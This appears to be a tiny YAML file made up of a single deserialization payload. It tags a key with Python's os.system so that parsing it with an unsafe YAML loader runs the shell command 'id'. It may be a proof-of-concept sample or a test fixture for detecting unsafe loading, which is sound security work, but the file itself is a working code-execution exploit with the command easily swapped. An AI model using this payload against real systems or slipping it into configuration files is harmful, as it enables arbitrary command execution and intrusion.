a: !!python/object/apply:os.system ["id"]
